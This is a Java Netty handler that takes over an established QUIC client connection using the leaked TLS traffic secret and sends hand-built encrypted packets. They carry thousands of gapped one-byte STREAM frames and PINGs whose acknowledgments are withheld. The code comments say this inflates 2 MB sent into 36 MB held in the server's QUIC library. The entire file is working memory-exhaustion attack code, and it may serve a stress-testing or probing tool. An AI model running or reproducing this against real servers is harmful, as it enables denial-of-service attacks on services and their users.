package io.neurocache.neurod.process;

import static java.nio.charset.StandardCharsets.US_ASCII;

import io.netty.buffer.ByteBuf;
import io.netty.buffer.Unpooled;
import io.netty.channel.ChannelDuplexHandler;
import io.netty.channel.ChannelHandlerContext;
import io.netty.channel.ChannelPromise;
import io.netty.channel.socket.DatagramPacket;
import io.netty.handler.codec.quic.BoringSSLKeylog;
import io.netty.util.ReferenceCountUtil;
import java.net.InetSocketAddress;
import java.nio.ByteBuffer;
import java.security.GeneralSecurityException;
import java.util.HashMap;
import java.util.HexFormat;
import java.util.Map;
import java.util.Objects;
import java.util.concurrent.Semaphore;
import java.util.concurrent.TimeUnit;
import javax.crypto.Cipher;
import javax.crypto.KDF;
import javax.crypto.spec.GCMParameterSpec;
import javax.crypto.spec.HKDFParameterSpec;
import javax.crypto.spec.SecretKeySpec;
import javax.net.ssl.SSLEngine;
import org.jspecify.annotations.Nullable;

/**
 * Takes over a client's QUIC connection after the handshake, and sends what no library would:
 * one-byte STREAM frames with gaps, or PING frames whose replies it never acknowledges. Sits
 * between the socket and the QUIC codec. Protects its packets with AES-128-GCM (RFC 9001 §5).
 */
final class QuicFragments extends ChannelDuplexHandler implements BoringSSLKeylog {
    private static final int PACKETS = 1_500;

    private static final int FRAMES = 160;
    private static final int PACKETS_IN_FLIGHT = 20;
    private static final int HEADER_BYTES = 25;

    private final Map<String, byte[]> derived = new HashMap<>();
    private final byte[] serverId = new byte[20];
    private final Semaphore acknowledgments = new Semaphore(0);
    private volatile byte[] secret = {};
    private volatile @Nullable ChannelHandlerContext socket;
    private volatile boolean hasTakenOver;
    private int packetNumber = 1_000;

    @Override
    public void logKey(SSLEngine engine, String line) {
        if (line.startsWith("CLIENT_TRAFFIC_SECRET_0")) {
            secret = HexFormat.of().parseHex(line.split(" ", -1)[2]);
        }
    }

    @Override
    public void write(ChannelHandlerContext ctx, Object message, ChannelPromise promise) {
        if (hasTakenOver) {
            ReferenceCountUtil.release(message);
            promise.setSuccess();
            return;
        }
        ByteBuf packet = ((DatagramPacket) message).content();
        boolean hasLongHeader = packet.getByte(0) < 0;
        packet.getBytes(hasLongHeader ? 6 : 1, serverId);
        socket = ctx;
        var _ = ctx.write(message, promise);
    }

    @Override
    public void channelRead(ChannelHandlerContext ctx, Object message) {
        if (hasTakenOver) {
            ReferenceCountUtil.release(message);
            acknowledgments.release();
        } else {
            ctx.fireChannelRead(message);
        }
    }

    /**
     * Sends 2 MB, which takes up 36 MB in the server's QUIC library. Stops early if the server
     * stops replying.
     */
    void send(InetSocketAddress server) throws GeneralSecurityException, InterruptedException {
        hasTakenOver = true;
        int offset = 1;
        for (int i = 1; i <= PACKETS; i++) {
            ByteBuffer frames = ByteBuffer.allocate(8 * FRAMES);
            while (frames.hasRemaining()) {
                // Type, stream, offset, length and data.
                frames.put((byte) 0x0e).put((byte) 0).putInt(0x8000_0000 | offset++);
                frames.put((byte) 1).put((byte) 'x');
            }
            send(frames.array(), server);
            if (i % PACKETS_IN_FLIGHT == 0) {
                if (!acknowledgments.tryAcquire(2, TimeUnit.SECONDS)) {
                    return;
                }
                acknowledgments.drainPermits();
            }
        }
    }

    /**
     * Sends a PING. The server's QUIC library retains the resulting ACK frame, which is large
     * because the packet numbers have gaps.
     */
    void ping(InetSocketAddress server) throws GeneralSecurityException {
        hasTakenOver = true;
        packetNumber++;
        acknowledgments.drainPermits();
        send(new byte[] {0x01}, server);
    }

    /** Returns false if the server has stopped replying. */
    boolean awaitAcknowledgment() throws InterruptedException {
        return acknowledgments.tryAcquire(5, TimeUnit.SECONDS);
    }

    /** Sends CONNECTION_CLOSE. */
    void end(InetSocketAddress server) throws GeneralSecurityException {
        send(new byte[] {0x1c, 0, 0, 0}, server);
    }

    private void send(byte[] frames, InetSocketAddress server) throws GeneralSecurityException {
        int number = packetNumber++;
        ByteBuffer packet = ByteBuffer.allocate(HEADER_BYTES + frames.length + 16);
        byte[] bytes = packet.put((byte) 0x43).put(serverId).putInt(number).array();

        ByteBuffer nonce = ByteBuffer.wrap(expand("quic iv", 12));
        nonce.putInt(8, nonce.getInt(8) ^ number);
        Cipher payload = Cipher.getInstance("AES/GCM/NoPadding");
        payload.init(
                Cipher.ENCRYPT_MODE, key("quic key"), new GCMParameterSpec(128, nonce.array()));
        payload.updateAAD(bytes, 0, HEADER_BYTES);
        packet.put(payload.doFinal(frames));

        byte[] mask = headerMask(bytes);
        bytes[0] ^= (byte) (mask[0] & 0x1f);
        for (int i = 1; i <= Integer.BYTES; i++) {
            bytes[serverId.length + i] ^= mask[i];
        }
        Objects.requireNonNull(socket)
                .writeAndFlush(new DatagramPacket(Unpooled.wrappedBuffer(bytes), server))
                .awaitUninterruptibly();
    }

    // RFC 9001 §5.4.3 prescribes ECB.
    @SuppressWarnings("InsecureCryptoUsage")
    private byte[] headerMask(byte[] packet) throws GeneralSecurityException {
        Cipher cipher = Cipher.getInstance("AES/ECB/NoPadding");
        cipher.init(Cipher.ENCRYPT_MODE, key("quic hp"));
        return cipher.doFinal(packet, HEADER_BYTES, 16);
    }

    private SecretKeySpec key(String label) throws GeneralSecurityException {
        return new SecretKeySpec(expand(label, 16), "AES");
    }

    /** HKDF-Expand-Label (RFC 8446 §7.1). */
    private byte[] expand(String label, int length) throws GeneralSecurityException {
        if (!derived.containsKey(label)) {
            derived.put(label, derive(label, length));
        }
        return Objects.requireNonNull(derived.get(label)).clone();
    }

    private byte[] derive(String label, int length) throws GeneralSecurityException {
        byte[] name = ("tls13 " + label).getBytes(US_ASCII);
        ByteBuffer info = ByteBuffer.allocate(name.length + 4);
        info.putShort((short) length).put((byte) name.length).put(name);
        var key = new SecretKeySpec(secret, "Generic");
        return KDF.getInstance("HKDF-SHA256")
                .deriveData(HKDFParameterSpec.expandOnly(key, info.array(), length));
    }
}
